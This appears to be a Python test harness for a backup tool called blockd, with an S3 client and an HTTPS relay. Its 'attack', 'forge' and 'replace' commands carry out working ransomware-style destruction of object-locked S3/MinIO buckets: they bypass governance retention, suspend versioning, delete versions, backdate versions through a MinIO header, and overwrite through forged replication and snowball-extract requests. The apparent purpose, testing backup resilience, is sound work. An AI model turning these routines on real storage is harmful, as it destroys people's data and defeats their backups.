"""An S3 client and an HTTPS relay that share no code with blockd.

    relay SERVER ADDRESS      Serves HTTPS with tls.crt and tls.key, and logs each request to the file `requests`.
                              While the file `deny-locks` exists, it refuses the requests about retention.
                              It also refuses the headers that the file `deny-headers` lists.
    bucket SERVER NAME LOCK   Creates a bucket. LOCK is true or false.
    attack SERVER NAME        Tries to destroy a bucket's contents, and prints how many versions it could not delete.
    unlocked SERVER NAME      Prints the manifests, commit markers and pins that are locked for less than an hour.
    forge SERVER NAME DATE    Adds a version of zeros with this date to each locked object. Only MinIO allows that.
                              Also adds a version that the relay shows as encrypted with SSE-C.
    replace SERVER NAME HOW   Tries to overwrite each version in place. HOW is extract or replicate.
    accept SERVER NAME        Gives a bucket the tag that accepts weak locks.

A SERVER that begins with https:// is a relay. The credentials are in the file `s3`.
"""

import base64
import hashlib
import hmac
import http.client
import http.server
import io
import os
import ssl
import sys
import tarfile
import time
from urllib.parse import quote
from xml.etree import ElementTree

COMMAND, SERVER, *ARGUMENTS = sys.argv[1:]
SCHEME, _, SERVER = SERVER.rpartition("://")


def send(method, target, body, headers):
    if SCHEME == "https":
        connection = http.client.HTTPSConnection(SERVER, context=ssl.create_default_context(cafile="tls.crt"))
    else:
        connection = http.client.HTTPConnection(SERVER)
    connection.request(method, target, body, headers)
    response = connection.getresponse()
    response.body = response.read()
    connection.close()
    return response


def call(method, path, query=None, body=b"", headers=None):
    """Sends a request with an AWS signature of version 4."""
    with open("s3") as file:
        credentials = dict(line.strip().split("=", 1) for line in file)
    now = time.strftime("%Y%m%dT%H%M%SZ", time.gmtime())
    digest = hashlib.sha256(body).hexdigest()
    headers = {"host": SERVER, "x-amz-date": now, "x-amz-content-sha256": digest, **(headers or {})}
    headers["content-md5"] = base64.b64encode(hashlib.md5(body).digest()).decode()
    query = "&".join(f"{name}={quote(value, safe='')}" for name, value in sorted((query or {}).items()))
    names = sorted(headers)
    lines = [method, path, query, *(f"{name}:{headers[name]}" for name in names), "", ";".join(names), digest]
    scope = f"{now[:8]}/us-east-1/s3/aws4_request"
    text = "\n".join(["AWS4-HMAC-SHA256", now, scope, hashlib.sha256("\n".join(lines).encode()).hexdigest()])
    key = ("AWS4" + credentials["AWS_SECRET_ACCESS_KEY"]).encode()
    for part in [*scope.split("/"), text]:
        key = hmac.digest(key, part.encode(), "sha256")
    headers["authorization"] = (
        f"AWS4-HMAC-SHA256 Credential={credentials['AWS_ACCESS_KEY_ID']}/{scope}, "
        f"SignedHeaders={';'.join(names)}, Signature={key.hex()}"
    )
    return send(method, f"{path}?{query}", body, headers)


def bucket(name, lock):
    response = call("PUT", f"/{name}", headers={"x-amz-bucket-object-lock-enabled": lock})
    assert response.status == 200, response.body


def list_versions(name):
    versions, markers = [], {}
    while True:
        page = ElementTree.fromstring(call("GET", f"/{name}", {"versions": "", **markers}).body)
        versions += [(f"/{name}/{v.findtext('{*}Key')}", v.findtext("{*}VersionId")) for v in page.findall("{*}Version")]
        if page.findtext("{*}IsTruncated") != "true":
            return versions
        markers = {"key-marker": page.findtext("{*}NextKeyMarker"), "version-id-marker": page.findtext("{*}NextVersionIdMarker")}


def unlocked(name):
    soon = time.strftime("%Y-%m-%dT%H:%M:%SZ", time.gmtime(time.time() + 3600))
    for path in dict(list_versions(name)):
        if path.split("/")[-2] in ("manifests", "commits", "pins"):
            response = call("HEAD", path)
            if response.status == 200 and response.getheader("x-amz-object-lock-retain-until-date", "") < soon:
                print(path)


def forge(name, date):
    for path, version in list_versions(name):
        genuine = call("HEAD", path, {"versionId": version})
        if genuine.getheader("x-amz-object-lock-mode"):
            zeros = bytes(int(genuine.getheader("content-length")))
            assert call("PUT", path, body=zeros, headers={"x-minio-source-mtime": date}).status == 200
            assert call("PUT", path, body=zeros, headers={"x-amz-meta-foreign-key": "true"}).status == 200


def replace(name, how):
    for path, version in list_versions(name):
        if how == "replicate":
            call("PUT", path, {"versionId": version}, b"ransom", {"x-amz-replication-status": "REPLICA"})
            continue
        entry = tarfile.TarInfo(path.split("/", 2)[2])
        entry.size = 6
        entry.pax_headers = {"minio.versionId": version}
        body = io.BytesIO()
        with tarfile.open(fileobj=body, mode="w") as archive:
            archive.addfile(entry, io.BytesIO(b"ransom"))
        call("PUT", f"/{name}/archive", body=body.getvalue(), headers={"x-amz-meta-snowball-auto-extract": "true"})


def accept(name):
    body = b"<Tagging><TagSet><Tag><Key>blockd-weak-lock</Key><Value>accept</Value></Tag></TagSet></Tagging>"
    assert call("PUT", f"/{name}", {"tagging": ""}, body).status == 200


def attack(name):
    versions = list_versions(name)
    call("PUT", f"/{name}", {"versioning": ""}, b"<VersioningConfiguration><Status>Suspended</Status></VersioningConfiguration>")
    bypass = {"x-amz-bypass-governance-retention": "true"}
    kept = 0
    for path, version in versions:
        call("PUT", path, {"retention": "", "versionId": version}, b"<Retention/>", bypass)
        kept += call("DELETE", path, {"versionId": version}, headers=bypass).status != 204
    for number, path in enumerate(dict(versions)):
        assert call("DELETE", path).status == 204
        assert call("PUT", path, body=b"ransom").status == 200
        if number % 2:
            assert call("DELETE", path).status == 204
    print(kept)


class Relay(http.server.BaseHTTPRequestHandler):
    protocol_version = "HTTP/1.1"
    disable_nagle_algorithm = True

    def forward(self):
        body = self.rfile.read(int(self.headers.get("content-length", 0)))
        with open("requests", "a") as log:
            log.write(f"{self.command} {self.path}\n")
        if "?retention" in self.path and os.path.exists("deny-locks"):
            return self.send_error(403)
        if os.path.exists("deny-headers"):
            with open("deny-headers") as denied:
                if any(name in self.headers for name in denied.read().split()):
                    return self.send_error(403)
        response = send(self.command, self.path, body, dict(self.headers))
        # MinIO offers SSE-C only if it terminates TLS itself, so the relay imitates its answer.
        if response.getheader("x-amz-meta-foreign-key"):
            return self.send_error(400, explain="The object was stored using a form of Server Side Encryption.")
        self.send_response_only(response.status)
        for name, value in response.getheaders():
            if name.lower() != "transfer-encoding":
                self.send_header(name, value)
        if response.getheader("content-length") is None:
            self.send_header("content-length", len(response.body))
        self.end_headers()
        self.wfile.write(response.body)

    do_GET = do_PUT = do_HEAD = do_POST = do_DELETE = forward


def relay(address):
    host, port = address.split(":")
    http.server.ThreadingHTTPServer.request_queue_size = 128
    server = http.server.ThreadingHTTPServer((host, int(port)), Relay)
    server.handle_error = lambda *_: None
    context = ssl.SSLContext(ssl.PROTOCOL_TLS_SERVER)
    context.load_cert_chain("tls.crt", "tls.key")
    server.socket = context.wrap_socket(server.socket, server_side=True, do_handshake_on_connect=False)
    server.serve_forever()


{f.__name__: f for f in (relay, bucket, attack, forge, unlocked, replace, accept)}[COMMAND](*ARGUMENTS)
